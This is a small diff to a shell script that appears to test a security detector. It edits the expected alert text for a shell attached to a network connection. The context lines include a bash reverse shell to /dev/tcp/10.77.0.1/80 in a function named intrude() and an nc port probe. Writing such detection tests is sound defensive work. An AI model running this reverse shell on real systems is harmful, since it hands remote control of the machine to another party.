@@ -9,5 +9,5 @@ work() {
   nc -z 10.77.0.1 80
 }
 
-reported=('Shell started on a network connection')
+reported=('Shell attached to a network connection')
 intrude() { timeout 2 bash -c 'bash -i >&/dev/tcp/10.77.0.1/80 0>&1'; }
